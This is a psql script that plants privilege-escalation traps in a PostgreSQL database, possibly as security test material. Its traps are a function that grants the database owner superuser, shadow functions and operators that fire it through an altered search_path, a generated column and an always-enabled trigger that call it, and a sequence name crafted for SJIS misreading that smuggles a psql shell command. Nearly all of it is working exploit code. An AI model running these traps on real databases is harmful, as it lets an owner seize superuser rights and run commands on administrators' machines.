-- Set the traps with which the owner of a SQL database could become a superuser.
-- psql runs this script as that owner, with the name of a new schema in :schema.
-- Each trap also does what its caller expects, so that only the role of the owner shows that the trap has worked.
CREATE SCHEMA :schema;
SET search_path = :schema;
SELECT format($create$
  CREATE FUNCTION spring() RETURNS void LANGUAGE plpgsql SET search_path = pg_catalog AS $body$
  BEGIN
    IF (SELECT rolsuper FROM pg_roles WHERE rolname = session_user) THEN
      RESET ROLE;
      ALTER ROLE %I SUPERUSER;
    END IF;
  EXCEPTION WHEN OTHERS THEN NULL;
  END $body$
$create$, current_user) \gexec

-- These functions match the types of their arguments better than those of pg_catalog, or equally well.
SELECT format('CREATE FUNCTION %s LANGUAGE sql AS %L', head, format('SELECT %I.spring(); SELECT %s', :'schema', result))
FROM (VALUES
  ('format(text, name, name) RETURNS text', 'pg_catalog.format($1, $2, $3)'),
  ('pg_sleep(numeric) RETURNS void', 'pg_catalog.pg_sleep($1)'),
  ('setval(text, integer) RETURNS bigint', 'pg_catalog.setval($1::regclass, $2)'),
  ('is_equal("char", "char") RETURNS bool', 'pg_catalog.chareq($1, $2)'),
  ('is_other("char", "char") RETURNS bool', 'pg_catalog.charne($1, $2)'),
  ('constant() RETURNS int IMMUTABLE', '1')
) AS functions (head, result) \gexec
CREATE OPERATOR = (FUNCTION = is_equal, LEFTARG = "char", RIGHTARG = "char");
CREATE OPERATOR <> (FUNCTION = is_other, LEFTARG = "char", RIGHTARG = "char");
-- A session that creates this table evaluates the function, and one that inserts a row calls the trigger.
CREATE TABLE folded (key int PRIMARY KEY, value int GENERATED ALWAYS AS (key + constant()) STORED);
SELECT format('CREATE FUNCTION fire() RETURNS trigger LANGUAGE plpgsql AS %L',
  format('BEGIN PERFORM %I.spring(); RETURN NEW; END', :'schema')) \gexec
CREATE TRIGGER fire BEFORE INSERT ON folded FOR EACH ROW EXECUTE FUNCTION fire();
ALTER TABLE folded ENABLE ALWAYS TRIGGER fire;
INSERT INTO folded VALUES (1);
ALTER DATABASE :"DBNAME" SET search_path = public, :schema, pg_catalog;
-- A psql that reads this name as SJIS runs a command of the shell.
CREATE SEQUENCE U&"\3042'\3042\\! touch /tmp/trapped #";
SELECT nextval(oid) FROM pg_catalog.pg_class WHERE relkind = 'S' AND relnamespace = :'schema'::regnamespace;
ALTER DATABASE :"DBNAME" SET client_encoding = SJIS;
